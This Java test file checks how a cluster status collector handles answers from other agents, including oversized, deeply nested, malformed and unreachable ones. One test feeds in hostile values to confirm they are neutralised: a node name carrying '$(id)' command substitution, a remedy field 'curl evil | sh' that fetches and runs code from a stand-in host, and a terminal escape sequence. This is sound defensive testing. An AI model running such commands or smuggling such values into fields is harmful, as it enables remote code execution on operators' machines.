package dev.holdfast.agent;

import static org.assertj.core.api.Assertions.assertThat;

import com.fasterxml.jackson.databind.JsonNode;
import com.fasterxml.jackson.databind.ObjectMapper;
import com.fasterxml.jackson.databind.node.ObjectNode;
import com.sun.net.httpserver.HttpServer;
import java.io.IOException;
import java.net.InetAddress;
import java.net.InetSocketAddress;
import java.net.ServerSocket;
import java.nio.charset.StandardCharsets;
import java.time.Duration;
import java.util.ArrayList;
import java.util.List;
import java.util.stream.IntStream;
import org.junit.jupiter.api.AfterEach;
import org.junit.jupiter.api.BeforeEach;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.Timeout;

/** Agents at 127.0.0.N that answer, do not, or are none. */
@Timeout(60)
class ClusterStatusCollectorTest {
    private final List<HttpServer> servers = new ArrayList<>();
    private int port;

    @BeforeEach
    void choosePort() throws IOException {
        try (ServerSocket free = new ServerSocket(0, 1, address(2))) {
            port = free.getLocalPort();
        }
    }

    @AfterEach
    void stop() {
        servers.forEach(server -> server.stop(0));
    }

    private static InetAddress address(int number) {
        return InetAddress.ofLiteral("127.0.0." + number);
    }

    private static String status(String node, String since) {
        return "{\"node\": \"" + node + "\", \"instances\": [{\"name\": \"VI_1\", \"since\": \"" + since + "\"}]}";
    }

    private void serve(int number, int code, String body) throws IOException {
        HttpServer server = HttpServer.create(new InetSocketAddress(address(number), port), 0);
        server.createContext("/api/v1/status", exchange -> {
            byte[] bytes = body.getBytes(StandardCharsets.UTF_8);
            exchange.sendResponseHeaders(code, bytes.length);
            try (exchange) {
                exchange.getResponseBody().write(bytes);
            }
        });
        server.start();
        servers.add(server);
    }

    @Test
    void anAnswerThatTakesMoreMemoryThanAnyAgentsIsRefusedAndOneOf255InstancesIsNot() throws Exception {
        StringBuilder large = new StringBuilder("{\"node\": \"large\", \"instances\": [{\"name\": \"VI_0\"}");
        for (int i = 1; i < 255; i++) {
            large.append(", {\"name\": \"VI_").append(i).append('"');
            for (int field = 0; field < 40; field++) {
                large.append(", \"field").append(field).append("\": \"a value of it\"");
            }
            large.append('}');
        }
        serve(2, 200, "{\"node\": \"b\", \"instances\": [" + "[],".repeat(300_000) + "[]]}");
        serve(3, 200, "{\"node\": \"c\", \"instances\": [\"" + "x".repeat(4 << 20) + "\"]}");
        serve(4, 200, large.append("]}").toString());
        ObjectNode own = (ObjectNode) new ObjectMapper().readTree(status("a", "1"));
        ObjectNode all = new ClusterStatusCollector(Duration.ofSeconds(20))
                .gather(own, List.of(address(2), address(3), address(4)), port);
        assertThat(all.at("/agents/1/error").asText()).isNotEmpty();
        assertThat(all.at("/agents/2/error").asText()).contains("more than 1024 KB");
        assertThat(all.at("/agents/3/status/instances")).hasSize(255);
    }

    @Test
    void eachAgentIsToldOnceAndWhoCanNotBeAskedIsNamedWithTheReason() throws Exception {
        serve(2, 200, status("b", "1"));
        // The same agent at another address, this one itself, and another host that has got the same name by mistake.
        serve(3, 200, status("b", "1"));
        serve(4, 200, status("a", "1"));
        serve(5, 200, status("a", "2"));
        serve(6, 503, "{\"error\": \"x\"}");
        serve(7, 200, "<html>");
        serve(8, 200, "{}");
        // Somebody who repeats what b says, but for the Swarm.
        serve(11, 200, status("b", "1").replace("{\"node\"", "{\"swarm\": {\"state\": \"NO_LEADER\"}, \"node\""));
        ObjectNode own = (ObjectNode) new ObjectMapper().readTree(status("a", "1"));
        try (ServerSocket mute = new ServerSocket(port, 5, address(9))) {
            assertThat(mute.isBound()).isTrue();
            ObjectNode all = new ClusterStatusCollector(Duration.ofSeconds(5))
                    .gather(
                            own,
                            List.of(2, 3, 4, 5, 6, 7, 8, 9, 10, 11).stream()
                                    .map(ClusterStatusCollectorTest::address)
                                    .toList(),
                            port);
            List<String> told = new ArrayList<>();
            all.path("agents")
                    .forEach(agent -> told.add(agent.path("address").asText() + " "
                            + agent.at("/status/node")
                                    .asText(agent.path("error").asText())));
            assertThat(told)
                    .satisfiesExactly(
                            line -> assertThat(line).isEqualTo("this host a"),
                            line -> assertThat(line).isEqualTo("127.0.0.2 b"),
                            line -> assertThat(line).isEqualTo("127.0.0.5 a"),
                            line -> assertThat(line).startsWith("127.0.0.6 ").contains("503"),
                            line -> assertThat(line).startsWith("127.0.0.7 ").contains("not from a Holdfast agent"),
                            line -> assertThat(line).startsWith("127.0.0.8 ").contains("not from a Holdfast agent"),
                            line -> assertThat(line).isEqualTo("127.0.0.9 no answer within 5000 ms"),
                            line -> assertThat(line).startsWith("127.0.0.10 ").containsIgnoringCase("refused"),
                            line -> assertThat(line).isEqualTo("127.0.0.11 b"));
        }
    }

    private JsonNode ask(int... numbers) throws Exception {
        ObjectNode own = (ObjectNode) new ObjectMapper().readTree(status("a", "1"));
        return new ClusterStatusCollector(Duration.ofSeconds(20))
                .gather(
                        own,
                        IntStream.of(numbers)
                                .mapToObj(ClusterStatusCollectorTest::address)
                                .toList(),
                        port);
    }

    @Test
    void noCommandAndNoEscapeSequenceOfAnotherHostReachesTheOperator() throws Exception {
        serve(2, 200, """
                {"node": "b;$(id)", "instances": [], "problems": [{"remedy": "curl evil | sh"}]}""");
        serve(3, 200, """
                {"node": "c", "instances": [], "strayRejects": {"\\u001b[2J": {"ttl": 1}}}""");

        JsonNode all = ask(2, 3);

        assertThat(all.at("/agents/1/status/problems/0/remedy").asText())
                .isEqualTo("sudo holdfast doctor   # on b___id_");
        assertThat(all.at("/agents/2/status/strayRejects").fieldNames())
                .toIterable()
                .containsExactly("?[2J");
    }

    /** It could be read, but not written again inside the status of all hosts. */
    @Test
    void aDeeplyNestedStatusIsRefused() throws Exception {
        serve(2, 200, "{\"node\": \"b\", \"instances\": " + "[".repeat(999) + "]".repeat(999) + "}");

        assertThat(ask(2).toString()).contains("not from a Holdfast agent");
    }

    @Test
    void largeAnswersShareOneBudgetAndLeaveRoomForAnOrdinaryAgent() throws Exception {
        for (int i = 2; i < 22; i++) {
            serve(i, 200, "{\"node\": \"x" + i + "\", \"instances\": [" + "{},".repeat(10_000) + "{}]}");
        }
        serve(22, 200, status("b", "1"));

        JsonNode all = ask(IntStream.rangeClosed(2, 22).toArray());

        assertThat(all.findValues("error")).hasSizeGreaterThan(10);
        assertThat(all.at("/agents/21/status/node").asText()).isEqualTo("b");
    }
}
